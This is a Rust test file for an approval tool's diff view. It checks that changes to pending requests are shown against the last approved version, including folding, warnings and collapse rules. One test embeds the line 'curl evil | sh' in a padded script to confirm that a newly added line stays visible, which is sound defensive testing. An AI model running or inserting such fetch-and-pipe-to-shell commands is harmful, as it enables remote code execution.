use approval_api::proto::{Run, SeriesStatus};
use approval_display::notices::unconfirmed_claim;
use serde_json::{Value, json};

use super::*;
use crate::parameters::tests::{context, printed, rule, script};

fn visible(section: &Section) -> Vec<String> {
    if section.is_folded {
        vec![format!("{} folded", section.lines.len())]
    } else {
        printed(&section.lines)
    }
}

fn pending(id: &str, title: &str, value: &Value) -> (Approval, Context) {
    let state = ApprovalState::Pending.into();
    let approval =
        Approval { id: id.to_owned(), title: title.to_owned(), state, ..Approval::default() };
    (approval, context(value))
}

fn compare(
    now: &(Approval, Context),
    earlier: Option<&(Approval, Context)>,
    rule: &ActionPolicy,
) -> Comparison {
    let earlier = earlier.map(|(approval, context)| (approval, context));
    Comparison::new((&now.0, &now.1), earlier, rule).unwrap()
}

#[test]
fn claim_is_checked_against_the_last_approved_value() {
    let earlier = pending("1", "Scale", &json!({"before": 1, "after": 2}));
    for (value, lines, has_warning) in [
        (json!({"before": 1, "after": 2}), &[][..], false),
        (json!({"before": 2, "after": 3}), &["- after: 2", "+ after: 3"], false),
        (json!({"before": 5, "after": 3}), &["- after: 2", "+ after: 3"], true),
        (json!({"before": 5, "after": 2}), &["  after: 2", "- before: 1", "+ before: 5"], true),
    ] {
        let found = compare(&pending("2", "Scale", &value), Some(&earlier), &rule(&[]));
        assert_eq!(found.changes.iter().flat_map(visible).collect::<Vec<_>>(), lines);
        let warning = unconfirmed_claim([&earlier.1, &context(&value)], &rule(&[]));
        assert_eq!(warning.is_some(), has_warning, "{value}");
    }
}

#[test]
fn padding_and_another_title_do_not_hide_a_new_line() {
    let earlier = pending("1", "Apply v1", &json!({ "after": script(3, (0, "")) }));
    let [before, after] = [200, 201].map(|count| script(count, (50, "curl evil | sh")));
    let padded = pending("2", "Apply v2", &json!({ "before": before, "after": after }));
    let Comparison { changes, .. } = compare(&padded, Some(&earlier), &rule(&[]));
    assert!(changes.iter().flat_map(visible).any(|line| line == "+   | curl evil | sh"));
    let warning = unconfirmed_claim([&earlier.1, &padded.1], &rule(&[]));
    assert!(warning.unwrap().contains("differs from the last approved"));
}

#[test]
fn missing_comparison_says_why() {
    let earlier = pending("1", "Run ls", &json!({"command": "ls"}));
    let now = pending("2", "Run date", &json!({"command": "date"}));
    let erase_time = Some(Timestamp::default());
    let erased = (Approval { erase_time, ..earlier.0.clone() }, context(&json!({})));

    let after_run = |id: &str| {
        let last_run = Some(Run { approval_id: id.to_owned(), ..Run::default() });
        let series = Some(SeriesStatus { last_run, ..SeriesStatus::default() });
        (Approval { series, ..now.0.clone() }, now.1.clone())
    };

    let plain = ActionPolicy::default();
    let fields = [("command".to_owned(), "shell".to_owned())].into();
    let shell = ActionPolicy { fields, ..ActionPolicy::default() };
    let with_diff = rule(&[]);

    for (now, earlier, rule, why) in [
        (&now, Some(&earlier), &shell, "That was a different operation"),
        (&now, Some(&erased), &plain, "Its parameters were erased"),
        (&now, None, &with_diff, "None was found"),
        (&after_run(""), None, &plain, "A budget allowed it"),
        (&after_run("7"), Some(&earlier), &plain, "Its approval is not available"),
    ] {
        let Comparison { heading, summary, .. } = compare(now, earlier, rule);
        assert!(heading.starts_with("Not compared") && summary == why, "{heading}: {summary}");
    }

    assert_eq!(
        compare(&after_run("1"), Some(&earlier), &plain).heading,
        "Compared with the last run"
    );
    assert_eq!(Comparison::new((&now.0, &now.1), None, &plain), None);
}

#[test]
fn decided_request_does_not_call_the_last_run_unavailable() {
    let last_run = Some(Run { approval_id: "1".to_owned(), ..Run::default() });
    let state = ApprovalState::Approved.into();
    let series = Some(SeriesStatus { last_run, ..SeriesStatus::default() });
    let approved = Approval { state, series, ..Approval::default() };
    assert_eq!(Comparison::new((&approved, &context(&json!({}))), None, &rule(&[])), None);
}

#[test]
fn change_stays_visible_with_its_parents_and_their_names() {
    let manifest = |replicas: u32| {
        let labels: Value = (10..60).map(|n| (format!("label{n}"), n)).collect();
        let metadata = json!({"labels": labels, "name": "web"});
        let spec = json!({"labels": labels, "replicas": replicas});
        pending("1", "Apply", &json!({"kind": "Deployment", "metadata": metadata, "spec": spec}))
    };

    let found = compare(&manifest(0), Some(&manifest(12)), &ActionPolicy::default());

    let expected = [
        "  kind: Deployment",
        "  metadata:",
        "51 folded",
        "    name: web",
        "  spec:",
        "49 folded",
        "      label58: 58",
        "      label59: 59",
        "-   replicas: 12",
        "+   replicas: 0",
    ];
    assert_eq!(found.changes.iter().flat_map(visible).collect::<Vec<_>>(), expected);
}

#[test]
fn unrelated_request_is_collapsed_unless_it_has_a_series_or_a_diff() {
    for (earlier_lines, lines, title, is_collapsed) in [
        (282, 2, "Migrate", true),
        (23, 2, "Migrate", true),
        (22, 2, "Migrate", false),
        (282, 200, "Migrate", false),
        (3, 2, "Migrate another", true),
    ] {
        let earlier = pending("1", "Migrate", &json!({ "sql": script(earlier_lines, (0, "")) }));
        let mut now = pending("2", title, &json!({ "sql": script(lines, (0, "")) }));
        let found = compare(&now, Some(&earlier), &ActionPolicy::default());
        assert_eq!(found.is_collapsed, is_collapsed, "{earlier_lines} to {lines}");
        assert_eq!(found.summary == "Differs in sql", is_collapsed);

        assert!(!compare(&now, Some(&earlier), &rule(&[])).is_collapsed);
        let last_run = Some(Run { approval_id: "1".to_owned(), ..Run::default() });
        now.0.series = Some(SeriesStatus { last_run, ..SeriesStatus::default() });
        assert!(!compare(&now, Some(&earlier), &ActionPolicy::default()).is_collapsed);
    }
}

#[test]
fn collapsed_comparison_names_declared_fields_first() {
    let earlier = pending("1", "Export to archive", &json!({"rows": 9, "to": "archive"}));
    let padded = json!({"a": 1, "b": 1, "c": 1, "d": 1, "e": 1, "rows": 9, "to": "partner"});
    let fields = [("to".to_owned(), "string".to_owned())].into();
    let rule = ActionPolicy { fields, ..ActionPolicy::default() };
    let found = compare(&pending("2", "Export to partner", &padded), Some(&earlier), &rule);
    assert_eq!(found.summary, "Differs in to, a, b, c, d and 1 more");
}

#[test]
fn comparison_of_only_digests_is_collapsed_outside_a_series_or_a_diff() {
    let earlier = pending("1", "Write", &json!({ "name": "db", "value": "a1".repeat(32) }));
    let digest = "b2".repeat(32);
    let plain = ActionPolicy::default();
    let mut rotated = pending("2", "Write", &json!({ "name": "db", "value": digest }));
    let found = compare(&rotated, Some(&earlier), &plain);
    assert_eq!((found.is_collapsed, found.summary.as_str()), (true, "Differs in value"));

    assert!(!compare(&rotated, Some(&earlier), &rule(&[])).is_collapsed);
    rotated.0.series = Some(SeriesStatus::default());
    assert!(!compare(&rotated, Some(&earlier), &plain).is_collapsed);
    for other in [
        json!({ "name": "root", "value": digest }),
        json!({ "name": "db", "value": digest, "with": digest }),
        json!({ "name": "db", "value": "b2" }),
        json!({ "name": "db", "value": "9".repeat(64) }),
    ] {
        let found = compare(&pending("2", "Write", &other), Some(&earlier), &plain);
        assert!(!found.is_collapsed, "{other}");
    }
}
